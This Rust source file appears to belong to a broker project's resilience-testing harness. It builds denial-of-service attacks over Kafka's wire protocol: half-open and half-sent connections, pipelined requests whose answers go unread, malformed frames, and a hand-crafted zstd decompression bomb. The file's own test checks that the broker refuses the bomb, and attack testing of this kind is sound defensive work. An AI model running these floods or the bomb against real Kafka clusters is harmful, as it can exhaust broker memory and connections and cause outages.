//! Attacks over Kafka's protocol. All of them target the broker that leads the large partition, and prepare their bytes
//! in advance.

use super::attacks::{FLOODERS, Target, hold, noise, send_pieces, sums};
use super::frames::{connect, repeat};
use broker::limits::KAFKA_REQUEST_BYTES_MAX;
use bytes::Bytes;
use kafka::frame::{Request, RequestHeader, request};
use kafka::messages::{
    ApiVersionsRequest, FetchPartition, FetchRequest, FetchTopic, MetadataRequest, PartitionProduceData,
    ProduceRequest, TopicProduceData,
};
use kafka::wire::Records;
use protocol::batch::{BatchBuilder, Compression, Header};
use std::sync::Arc;
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::task::JoinSet;
use tokio::time::Instant;
use transport::limits::HUGE_MESSAGE_BYTES;
use uuid::Uuid;

/// The first version of produce and fetch requests that names topics by id, and the last one that does so by name.
const BY_ID: i16 = 13;
pub(super) const BY_NAME: i16 = 12;

/// The largest record batch that topics take by default, without its head.
const BATCH_BYTES: usize = 1024 * 1024;

/// Requests in one write of a client that reads no answers.
const AT_ONCE: usize = 20;

/// Encodes a request with its length and header.
pub(super) fn message<R: Request>(version: i16, body: &R) -> Vec<u8> {
    request(&RequestHeader { key: R::KEY, version, correlation_id: 7, client_id: None }, body).concat()
}

/// A produce request that writes these records to the large partition.
fn produce(target: &Target, records: Vec<u8>) -> Vec<u8> {
    let partition = PartitionProduceData { index: 0, records: Records(records.into()) };
    let topic_id = Uuid::from_slice(&target.topic).unwrap_or_default();
    let topic = TopicProduceData { topic_id, partition_data: vec![partition], ..Default::default() };
    message(BY_ID, &ProduceRequest { acks: -1, timeout_ms: 1_000, topic_data: vec![topic], ..Default::default() })
}

/// A fetch request for as much of the large partition as possible.
fn fetch(target: &Target) -> Vec<u8> {
    let partition = FetchPartition { partition_max_bytes: i32::MAX, ..Default::default() };
    let topic_id = Uuid::from_slice(&target.topic).unwrap_or_default();
    let topics = vec![FetchTopic { topic_id, partitions: vec![partition], ..Default::default() }];
    message(BY_ID, &FetchRequest { min_bytes: 1, topics, ..Default::default() })
}

/// A produce request for this many partitions of a topic that does not exist. The response is much larger than the
/// request, because it has an error message for each partition.
fn refused(partitions: i32) -> Vec<u8> {
    let partition = |index| PartitionProduceData { index, ..Default::default() };
    let partition_data = (0..partitions).map(partition).collect();
    let topic = TopicProduceData { name: "n".repeat(30_000), partition_data, ..Default::default() };
    message(BY_NAME, &ProduceRequest { acks: -1, topic_data: vec![topic], ..Default::default() })
}

/// Opens connections that send nothing, or half a request, and then wait.
pub(super) async fn half_open(target: &Target) -> String {
    let (small, large) = (message(BY_NAME, &MetadataRequest::default()), produce(target, vec![7; BATCH_BYTES]));
    let halves: [&[u8]; 4] = [&[], &small[..2], &small[..small.len() / 2], &large[..large.len() / 2]];
    unfinished(target, &halves.map(Bytes::copy_from_slice)).await
}

/// Sends requests without their last byte, each of the largest size that one of the broker's memory budgets allows.
pub(super) async fn half_requests(target: &Target) -> String {
    let beginning = |size: usize| {
        let length = u32::try_from(size).unwrap_or(u32::MAX).to_be_bytes();
        let head = [&length[..], &ProduceRequest::KEY.to_be_bytes(), &BY_ID.to_be_bytes()].concat();
        let mut bytes = vec![7; length.len() + size - 1];
        bytes[..head.len()].copy_from_slice(&head);
        Bytes::from(bytes)
    };
    unfinished(target, &[HUGE_MESSAGE_BYTES, KAFKA_REQUEST_BYTES_MAX].map(beginning)).await
}

/// Opens connections that each send one of `beginnings`, and then wait.
async fn unfinished(target: &Target, beginnings: &[Bytes]) -> String {
    let mut tasks = JoinSet::new();
    for (beginning, _) in beginnings.iter().cycle().zip(0..target.streams) {
        let (beginning, to, from) = (beginning.clone(), target.leader, target.from);
        tasks.spawn(async move {
            let Ok(mut stream) = connect(to, from).await else { return };
            if stream.write_all(&beginning).await.is_ok() {
                // No answer will come, so this read returns only when the broker closes the connection.
                stream.read_u8().await.ok();
            }
        });
    }
    let left = hold(tasks, target.until).await;
    format!("{} unfinished requests, {left} connections open at the end", target.streams)
}

/// Sends requests whose answers are large, and reads none.
pub(super) async fn stalled_readers(target: &Target) -> String {
    // Requests for only a few partitions have small responses, so many of those can queue up in the broker.
    let kinds = [fetch(target), refused(5), refused(300)].map(|request| request.repeat(AT_ONCE));
    pipelined(target, target.streams, kinds.into()).await
}

/// Sends batches that are small and decompress to more than a broker accepts.
pub(super) async fn bombs(target: &Target) -> String {
    pipelined(target, FLOODERS, vec![produce(target, bomb())]).await
}

/// Sends requests without end, each connection one of these kinds, and reads no answer. Closed connections are opened again.
async fn pipelined(target: &Target, connections: u32, kinds: Vec<Vec<u8>>) -> String {
    let (to, from, until, kinds) = (target.leader, target.from, target.until, Arc::new(kinds));
    let mut tasks = JoinSet::new();
    for number in 0..connections as usize {
        let kinds = Arc::clone(&kinds);
        tasks.spawn(async move {
            let (mut opened, mut written) = (0, 0);
            while Instant::now() < until {
                let Ok(stream) = connect(to, from).await else { continue };
                opened += 1;
                let (_unread, mut writing) = stream.into_split();
                written += repeat(&mut writing, &kinds[number % kinds.len()], until).await;
            }
            (opened, written)
        });
    }
    let (opened, written) = sums(tasks).await;
    format!("{written} writes by {connections} clients over {opened} connections")
}

/// Sends bytes that are not a request, or requests that make no sense.
pub(super) async fn garbage(target: &Target) -> String {
    send_pieces((0..1_000).map(piece).collect(), &[target.leader], target).await
}

/// A frame with this length, a header, and a body.
fn framed(length: i32, key: i16, version: i16, body: &[u8]) -> Vec<u8> {
    let correlation_id_and_no_client = [0, 0, 0, 7, 0xff, 0xff];
    let head = [&length.to_be_bytes()[..], &key.to_be_bytes(), &version.to_be_bytes(), &correlation_id_and_no_client];
    [&head.concat()[..], body].concat()
}

fn piece(number: u64) -> Vec<u8> {
    /// Size of a request header without a client id, in bytes.
    const HEAD: i32 = 10;
    /// An upper bound of Kafka's API keys.
    const APIS: u64 = 100;
    let noise = noise(number, 300);
    let valid = |key, version| framed(HEAD + 300, key, version, &noise);
    let (any_key, any_version) = ((number / 8 % APIS) as i16, (number / 8 % 11) as i16);
    let piece = match number % 8 {
        0 => [&[0, 0][..], &noise].concat(),
        1 => framed(0x06ff_ffff, ProduceRequest::KEY, BY_ID, &noise),
        2 => framed(i32::MIN, any_key, any_version, &noise),
        3 => valid(i16::MAX, 0),
        4 => valid(any_key, i16::MAX),
        // A metadata request that claims to name two billion topics.
        5 => framed(HEAD + 4, MetadataRequest::KEY, 1, &i32::MAX.to_be_bytes()),
        _ => valid(any_key, any_version),
    };
    // Some connections send a valid request first, because the broker is more lenient with a client that it has already
    // answered.
    let greeting = message(0, &ApiVersionsRequest::default());
    if number.is_multiple_of(3) { [greeting, piece].concat() } else { piece }
}

/// A non-negative number as a zigzag varint, the encoding that records use.
fn varint(number: u64) -> Vec<u8> {
    let (mut rest, mut bytes) = (number << 1, Vec::new());
    while rest >= 0x80 {
        bytes.push(rest as u8 | 0x80);
        rest >>= 7;
    }
    bytes.push(rest as u8);
    bytes
}

/// A batch of about 50,000 bytes with one record of 1.5 GiB. Its zstd frame (RFC 8878) needs the largest window, and
/// consists of run-length blocks of zeros.
fn bomb() -> Vec<u8> {
    const VALUE_BYTES: u64 = 3 << 29;
    const BLOCK_BYTES: u32 = 128 * 1024;
    const WINDOW_OF_128_MIB: u8 = 17 << 3;
    const REPEATED: u32 = 1 << 1;
    let block = |kind: u32, bytes: u32| (bytes << 3 | kind).to_le_bytes()[..3].to_vec();
    // No attributes, times or key.
    let record = [&[0, 0, 0, 1][..], &varint(VALUE_BYTES)].concat();
    let record = [varint(VALUE_BYTES + record.len() as u64 + 1), record].concat();
    let zeros = [block(REPEATED, BLOCK_BYTES), vec![0]].concat();
    let head = [0x28, 0xb5, 0x2f, 0xfd, 0, WINDOW_OF_128_MIB];
    let frame = [&head[..], &block(0, record.len() as u32), &record].concat();
    let mut builder = BatchBuilder::new(Compression::None);
    builder.push(1, None, None, &[]).expect("a legal record");
    let mut batch = builder.build().expect("a legal batch");
    batch.truncate(Header::LEN);
    batch.extend(frame);
    batch.extend(zeros.repeat((VALUE_BYTES / u64::from(BLOCK_BYTES)) as usize));
    let length = (batch.len() - Header::LENGTH_END) as u32;
    batch[8..Header::LENGTH_END].copy_from_slice(&length.to_be_bytes());
    batch[Header::CRC_FROM + 1] = Compression::Zstd.code();
    let crc = crc32c::crc32c(&batch[Header::CRC_FROM..]);
    batch[Header::CRC_FROM - 4..Header::CRC_FROM].copy_from_slice(&crc.to_be_bytes());
    batch
}

#[cfg(test)]
mod tests {
    use super::*;
    use protocol::batch::{BatchError, Limits, Origin, check, check_compressed};

    #[test]
    fn a_bomb_is_refused_only_once_it_is_decompressed() {
        let bomb = Bytes::from(bomb());
        let info = check(&bomb, &Limits::default(), Origin::Client).expect("it looks like any batch");
        let refused = check_compressed(&bomb, &info.header, 64 << 20).expect_err("it is too large");
        assert!(matches!(refused, BatchError::Bomb { .. }), "{refused}");
    }
}
